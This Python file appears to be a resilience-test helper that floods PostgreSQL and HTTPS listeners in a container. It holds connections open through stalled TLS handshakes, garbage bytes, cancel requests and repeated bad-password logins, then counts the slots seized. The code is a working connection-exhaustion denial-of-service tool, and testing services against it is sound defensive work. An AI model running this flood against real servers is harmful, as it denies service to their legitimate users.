"""A bounded flood, run inside a container of one network (standard library only).

Reads its orders as JSON after this file's text (see ``tests/security/_flood.py``), opens
connections, holds them without ever finishing what they start, and prints what became of them.
"""

import asyncio
import base64
import contextlib
import itertools
import json
import os
import socket
import ssl
import struct
import sys
import threading
import time
from collections.abc import Collection, Iterator
from dataclasses import dataclass, field
from pathlib import Path
from typing import Any

SSL_REQUEST = struct.pack("!II", 8, 80877103)
# Of a session and with a key that nobody has.
CANCEL_REQUEST = struct.pack("!IIII", 16, 80877102, 1, 1)
# One for all, and without the system's authorities: to read them for each connection kept the
# attacker busy for seconds, in which it took every place for held (seen: 23 s where all is cut
# after ten).
TLS = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
TLS.check_hostname, TLS.verify_mode = False, ssl.CERT_NONE
# A connection that lasts less was refused, at the latest when a busy listener came to it; one
# that lasts longer took a slot. No listener frees a slot in less than 5 s.
HELD_SECONDS = 4.0
# Between two looks at what the kernel has open.
LOOK_SECONDS = 0.5
# Its name for a connection that neither side has closed (include/net/tcp_states.h).
ESTABLISHED = "01"
# Connections per second and target. All at once, they would overflow the listener's queue
# (listen(2)): the attacker would count as open what the listener only sees, and times, many seconds
# later. The attacker also shares two cores with thirty listeners: at twice this pace, its own CPU
# use would keep legitimate clients waiting.
PACE = 200
# Rounds of a client that comes back each time it is cut.
ROUNDS = 20


def startup(user: str, database: str) -> bytes:
    """Return a StartupMessage: what follows would be the password, which never comes."""
    names = f"user\0{user}\0database\0{database}\0\0".encode()
    return struct.pack("!II", 8 + len(names), 196608) + names


async def guess(user: str, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
    """Try passwords in a row, each for the first time, until the listener hangs up."""
    await writer.start_tls(TLS)
    answer = b"none yet"
    while answer:
        login = base64.b64encode(f"{user}:{time.monotonic_ns()}".encode()).decode()
        request = f"GET / HTTP/1.1\r\nHost: a\r\nAuthorization: Basic {login}\r\n\r\n"
        writer.write(request.encode())
        answer = await reader.read(65536)


async def speak(
    mode: str, target: dict[str, Any], reader: asyncio.StreamReader, writer: asyncio.StreamWriter
) -> None:
    """Begin a conversation in one of the ways of an attacker, and never end it."""
    if mode == "muet":
        return
    if mode == "inintelligible":
        writer.write(b"\x00" * 64)
    elif mode == "annulation":
        writer.write(CANCEL_REQUEST)
    elif mode == "tls-inachevé":
        writer.write(b"\x16\x03\x01" if target["https"] else SSL_REQUEST)
    elif mode == "mauvais-mot-de-passe":
        await guess(target["user"], reader, writer)
    elif mode == "sans-mot-de-passe":
        if not target["https"]:
            writer.write(SSL_REQUEST)
            await reader.readexactly(1)
        await writer.start_tls(TLS)
        hello = b"GET / HTTP/1.1\r\n" if target["https"] else startup(target["user"], "app")
        writer.write(hello)
    await writer.drain()


@dataclass
class Flood:
    """Connections in one way of speaking, until the deadline of the event loop's clock."""

    mode: str
    deadline: float
    # By the inode of its socket: when a connection had said its last word.
    silent: dict[str, float] = field(default_factory=dict)

    async def once(self, target: dict[str, Any]) -> None:
        """Open one connection, and keep it until it is cut or the end."""
        try:
            reader, writer = await asyncio.open_connection(target["host"], target["port"])
        except OSError:
            return
        inode = os.fstat(writer.get_extra_info("socket").fileno()).st_ino
        try:
            async with asyncio.timeout_at(self.deadline):
                await speak(self.mode, target, reader, writer)
                self.silent[str(inode)] = time.monotonic()
                while await reader.read(4096):
                    continue
        except (OSError, TimeoutError, asyncio.IncompleteReadError):
            pass
        finally:
            writer.close()

    async def slot(self, target: dict[str, Any], number: int) -> int:
        """Hold one place; come back when it is cut, after a rest, if the orders say how long."""
        await asyncio.sleep(number / PACE)
        tried = 0
        for _ in range(1 if target["rest"] is None else ROUNDS):
            if asyncio.get_running_loop().time() >= self.deadline:
                break
            await self.once(target)
            tried += 1
            await asyncio.sleep(target["rest"] or 0)
        return tried

    async def listener(self, target: dict[str, Any]) -> int:
        """Attack one listener; return how often it was tried."""
        return sum(await asyncio.gather(*(self.slot(target, n) for n in range(target["count"]))))


async def attack(orders: dict[str, Any]) -> list[dict[str, Any]]:
    """Attack every target at once; return what each granted."""
    targets = orders["targets"]
    flood = Flood(orders["mode"], asyncio.get_running_loop().time() + orders["seconds"])
    with looking() as looks:
        tried = await asyncio.gather(*map(flood.listener, targets))
    return [
        {"name": target["name"], "tried": times} | granted(target, looks, flood.silent)
        for target, times in zip(targets, tried, strict=True)
    ]


@dataclass
class Look:
    """When a connection to a peer was seen open, first and last; and the look ``before``."""

    peer: str
    before: float
    first: float
    last: float


@contextlib.contextmanager
def looking() -> Iterator[dict[str, Look]]:
    """Look meanwhile at which connections are open, by the kernel's own list of them.

    The event loop, with thousands to serve on a busy machine, learns seconds late that a listener
    opened or closed: by its clock, places that were held had not been (seen in CI).
    """
    looks: dict[str, Look] = {}
    over = threading.Event()

    def look() -> None:
        before = time.monotonic()
        while not over.wait(LOOK_SECONDS):
            rows = [line.split() for line in Path("/proc/net/tcp").read_text().splitlines()[1:]]
            now = time.monotonic()
            for _, _, peer, state, _, _, _, _, _, inode, *_ in rows:
                if state == ESTABLISHED:
                    looks.setdefault(inode, Look(peer, before, now, now)).last = now
            before = now

    thread = threading.Thread(target=look)
    thread.start()
    try:
        yield looks
    finally:
        over.set()
        thread.join()


def granted(
    target: dict[str, Any], looks: dict[str, Look], silent: dict[str, float]
) -> dict[str, Any]:
    """Return how many places a listener gave at once, and the longest that a silent client kept.

    ``given`` also counts those that may have been held for as long: nobody looked all the time.
    """
    host = int.from_bytes(socket.inet_aton(target["host"]), sys.byteorder)
    peer = f"{host:08X}:{target['port']:04X}"
    mine = {inode: look for inode, look in looks.items() if look.peer == peer}
    held = {inode: look for inode, look in mine.items() if look.last - look.first >= HELD_SECONDS}
    idle = (look.last - silent.get(inode, look.first) for inode, look in held.items())
    given = sum(one.last + LOOK_SECONDS - one.before >= HELD_SECONDS for one in mine.values())
    longest = max(idle, default=0.0)
    return {"held": at_once(held.values()), "given": given, "longest_idle": longest}


def at_once(held: Collection[Look]) -> int:
    """Return how many of these places were held at the same moment, at most."""
    # Of one look, those that end come first: the kernel's list is long, and while it is read places
    # change hands.
    moments = [(one.first, 1) for one in held] + [(one.last, -1) for one in held]
    return max(itertools.accumulate(step for _, step in sorted(moments)), default=0)


print(json.dumps(asyncio.run(attack(json.loads(sys.argv[1])))))
